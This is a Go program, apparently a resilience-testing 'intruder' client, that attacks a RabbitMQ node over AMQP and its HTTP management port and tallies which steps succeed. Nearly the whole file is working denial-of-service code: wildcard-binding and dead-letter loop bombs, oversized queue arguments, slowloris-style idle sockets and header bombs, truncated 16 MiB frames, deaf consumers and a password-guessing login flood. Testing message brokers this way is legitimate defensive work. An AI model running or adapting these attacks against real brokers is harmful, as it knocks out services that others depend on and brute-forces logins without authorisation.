// The intruder plays one hostile client until its standard input closes, and then prints how far it got.
// Being refused, blocked or disconnected is an outcome, not an error.
package main

import (
	"bufio"
	"encoding/binary"
	"encoding/json"
	"errors"
	"flag"
	"fmt"
	"io"
	"log"
	"math/rand/v2"
	"net"
	"os"
	"slices"
	"strconv"
	"strings"
	"sync"
	"sync/atomic"
	"time"

	amqp "github.com/rabbitmq/amqp091-go"
)

var attacks = map[string]func(){
	"wildcard":             func() { wildcard(false) },
	"wildcard-dead-letter": func() { wildcard(true) },
	"header-bomb":          headerBomb,
	"unfinished":           unfinished,
	"arguments":            hugeArguments,
	"broadcast":            broadcast,
	"dead-letter-bomb":     deadLetterBomb,
	"idle-sockets":         idleSockets,
	"deaf-consumers":       deafConsumers,
	"login-flood":          loginFlood,
}

var (
	url    = flag.String("url", "", "the AMQP URL of the node to attack, with a login")
	source = flag.String("source", "", "the address to come from")

	target  amqp.URI
	tally   sync.Mutex
	done    = map[string]int{} // steps that went through, by kind
	refused = map[string]int{} // and those that did not
	held    []net.Conn         // sockets that the garbage collector must not close
)

func main() {
	flag.Parse()
	var err error
	if target, err = amqp.ParseURI(*url); err == nil {
		err = withChannel(func(*amqp.Channel) error { return nil })
	}
	if err != nil {
		log.Fatal(err)
	}
	go attacks[flag.Arg(0)]()
	io.Copy(io.Discard, os.Stdin)
	tally.Lock()
	json.NewEncoder(os.Stdout).Encode(map[string]any{"done": done, "refused": refused})
}

func dialTCP(network, address string) (net.Conn, error) {
	d := net.Dialer{Timeout: 5 * time.Second, LocalAddr: &net.TCPAddr{IP: net.ParseIP(*source)}}
	return d.Dial(network, address)
}

func connectTo(url string) (*amqp.Connection, error) {
	return amqp.DialConfig(url, amqp.Config{Heartbeat: time.Minute, Dial: dialTCP})
}

// withChannel runs f on a connection of its own.
func withChannel(f func(*amqp.Channel) error) error {
	c, err := connectTo(*url)
	if err != nil {
		return err
	}
	defer func() { c.CloseDeadline(time.Now().Add(time.Second)) }()
	ch, err := c.Channel()
	if err != nil {
		return err
	}
	return f(ch)
}

func declareBound(ch *amqp.Channel, queue string, args amqp.Table, fanout string) error {
	if _, err := ch.QueueDeclare(queue, true, false, false, false, args); err != nil || fanout == "" {
		return err
	}
	if err := ch.ExchangeDeclare(fanout, "fanout", true, false, false, false, nil); err != nil {
		return err
	}
	return ch.QueueBind(queue, "", fanout, false, nil)
}

func note(step string, err error) error {
	tally.Lock()
	defer tally.Unlock()
	if err == nil {
		done[step]++
	} else {
		refused[step]++
	}
	return err
}

func hold(c net.Conn) {
	tally.Lock()
	defer tally.Unlock()
	held = append(held, c)
}

// repeat does a step n times over ten connections, and reconnects after a refusal.
func repeat(step string, n int, f func(ch *amqp.Channel, i int) error) {
	var next atomic.Int64
	var wg sync.WaitGroup
	for range min(n, 10) {
		wg.Go(func() {
			for int(next.Load()) < n {
				err := withChannel(func(ch *amqp.Channel) error {
					for i := int(next.Add(1)) - 1; i < n; i = int(next.Add(1)) - 1 {
						if err := note(step, f(ch, i)); err != nil {
							return err
						}
					}
					return nil
				})
				if err != nil {
					time.Sleep(10 * time.Millisecond)
				}
			}
		})
	}
	wg.Wait()
}

func declareMany(prefix string, n int, args amqp.Table, fanout string) {
	repeat("queues", n, func(ch *amqp.Channel, i int) error { return declareBound(ch, fmt.Sprint(prefix, i), args, fanout) })
}

// send publishes n times without waiting for confirms, and keeps the connection open.
func send(exchange, key string, n int, message amqp.Publishing) {
	message.DeliveryMode = amqp.Persistent
	withChannel(func(ch *amqp.Channel) error {
		for range n {
			if err := note("publishes", ch.Publish(exchange, key, false, false, message)); err != nil {
				return err
			}
		}
		select {}
	})
}

func flood(fanout string, n, size int) {
	send(fanout, "", n, amqp.Publishing{Body: make([]byte, size)})
}

func broadcast() {
	declareMany("listener", 500, nil, "broadcast")
	time.Sleep(time.Second)
	flood("broadcast", 20, 100<<10)
}

// wildcard binds 1,000 keys full of "#", then routes one message with 490 CC keys of 255 empty words.
func wildcard(throughDeadLetters bool) {
	declareMany("sink", 1, nil, "")
	repeat("bindings", 1000, func(ch *amqp.Channel, i int) error {
		var key string
		for bit := range 14 {
			key += []string{"*.", "#."}[i>>bit&1]
		}
		return ch.QueueBind("sink0", key+strings.Repeat("#.", 110)+"z", "amq.topic", false, nil)
	})
	message := amqp.Publishing{Headers: amqp.Table{"CC": slices.Repeat([]any{strings.Repeat(".", 254)}, 490)}}
	if throughDeadLetters {
		declareMany("pill", 1, amqp.Table{"x-message-ttl": 2000, "x-dead-letter-exchange": "amq.topic"}, "")
		send("", "pill0", 1, message)
	} else {
		send("amq.topic", "a", 1, message)
	}
}

// hugeArguments declares queues with 125 KB of nested arguments each.
func hugeArguments() {
	declareMany("junk", 4000, amqp.Table{"junk": slices.Repeat([]any{amqp.Table{}}, 25000)}, "")
}

// deadLetterBomb sends one small message among 12 queues that dead-letter to each other at once.
func deadLetterBomb() {
	declareMany("echo", 12, amqp.Table{"x-message-ttl": 0, "x-dead-letter-exchange": "echoes"}, "echoes")
	flood("echoes", 1, 100)
}

func loginFlood() {
	for range 1000 {
		go func() {
			for wrong := target; ; time.Sleep(10 * time.Millisecond) {
				wrong.Password = fmt.Sprint("guess", rand.Int())
				_, err := connectTo(wrong.String())
				note("logins", err)
			}
		}()
	}
}

// holdHTTP opens n sockets to the HTTP port, writes a request to each, and leaves them open.
func holdHTTP(n int, gap time.Duration, request []byte) {
	for range n {
		go func() {
			c, err := dialTCP("tcp", net.JoinHostPort(target.Host, "15672"))
			if err == nil {
				hold(c)
				_, err = c.Write(request)
			}
			note("sockets", err)
		}()
		time.Sleep(gap)
	}
}

func idleSockets() {
	holdHTTP(2048, time.Millisecond, []byte("GET /healthz HTTP/1.1\r\nHost: x\r\n\r\n"))
}

// headerBomb sends 1 MB of distinct headers on each socket, and withholds the body.
func headerBomb() {
	request := []byte("GET /healthz HTTP/1.1\r\nHost: x\r\nContent-Length: 9\r\n")
	for i := range 150000 {
		request = fmt.Appendf(request, "%x:\n", i)
	}
	holdHTTP(1000, 20*time.Millisecond, append(request, "\r\n"...))
}

// unfinished starts four messages of 16 MiB on each of 80 connections, and stops short of their ends.
func unfinished() {
	const announced, sent = 16 << 20, 15 << 20
	for range 80 {
		go func() {
			c, err := openRaw()
			if note("connections", err) != nil {
				return
			}
			for ch := uint16(1); ch <= 4; ch++ {
				c.call(ch, []byte{0, 20, 0, 10, 0}) // channel.open
			}
			chunk := make([]byte, c.frameMax-8)
			for ch := uint16(1); ch <= 4; ch++ {
				c.write(methodFrame, ch, []byte{0, 60, 0, 40, 0, 0}, short(""), short("nowhere"), []byte{0}) // basic.publish
				err := c.write(headerFrame, ch, []byte{0, 60, 0, 0}, binary.BigEndian.AppendUint64(nil, announced), []byte{0, 0})
				for n := 0; n < sent && err == nil; n += len(chunk) {
					err = c.write(bodyFrame, ch, chunk)
				}
				note("messages", err)
			}
		}()
		time.Sleep(60 * time.Millisecond)
	}
}

// deafConsumers starts 2,000 consumers, reads nothing, and publishes empty messages to them without end.
func deafConsumers() {
	declareMany("deaf", 1, nil, "")
	c, err := openRaw()
	if note("connections", err) != nil {
		return
	}
	c.call(1, []byte{0, 20, 0, 10, 0}) // channel.open
	for i := range 2000 {
		c.call(1, []byte{0, 60, 0, 20, 0, 0}, short("deaf0"), short(strconv.Itoa(i)), make([]byte, 5)) // basic.consume
	}
	send("", "deaf0", 12_000_000, amqp.Publishing{})
}

// rawConn speaks frames, for what no client library will send.
type rawConn struct {
	net.Conn
	reader   *bufio.Reader
	frameMax uint32
}

const methodFrame, headerFrame, bodyFrame = 1, 2, 3

func short(s string) []byte { return append([]byte{byte(len(s))}, s...) }

func openRaw() (*rawConn, error) {
	socket, err := dialTCP("tcp", net.JoinHostPort(target.Host, strconv.Itoa(target.Port)))
	if err != nil {
		return nil, err
	}
	hold(socket)
	c := &rawConn{Conn: socket, reader: bufio.NewReader(socket)}
	c.Write([]byte("AMQP\x00\x00\x09\x01"))
	c.read() // connection.start
	plain := "\x00" + target.Username + "\x00" + target.Password
	tune := c.call(0, []byte{0, 10, 0, 11, 0, 0, 0, 0}, short("PLAIN"), []byte{0, 0, 0}, short(plain), short("en_US"))
	if len(tune) < 12 || tune[3] != 30 {
		return nil, errors.New("login refused")
	}
	c.frameMax = 128 << 10
	if offered := binary.BigEndian.Uint32(tune[6:]); offered != 0 {
		c.frameMax = min(c.frameMax, offered)
	}
	c.write(methodFrame, 0, []byte{0, 10, 0, 31}, tune[4:6], binary.BigEndian.AppendUint32(nil, c.frameMax), []byte{0, 0})
	if ok := c.call(0, []byte{0, 10, 0, 40}, short(target.Vhost), []byte{0, 0}); len(ok) < 4 || ok[3] != 41 {
		return nil, errors.New("vhost refused")
	}
	return c, nil
}

func (c *rawConn) write(kind byte, channel uint16, parts ...[]byte) error {
	payload := slices.Concat(parts...)
	head := binary.BigEndian.AppendUint32(binary.BigEndian.AppendUint16([]byte{kind}, channel), uint32(len(payload)))
	_, err := c.Write(slices.Concat(head, payload, []byte{0xce}))
	return err
}

// read returns the next frame's payload, or nil if the connection has ended.
func (c *rawConn) read() []byte {
	head := make([]byte, 7)
	if _, err := io.ReadFull(c.reader, head); err != nil {
		return nil
	}
	payload := make([]byte, binary.BigEndian.Uint32(head[3:])+1)
	if _, err := io.ReadFull(c.reader, payload); err != nil {
		return nil
	}
	return payload
}

func (c *rawConn) call(channel uint16, method ...[]byte) []byte {
	c.write(methodFrame, channel, method...)
	return c.read()
}
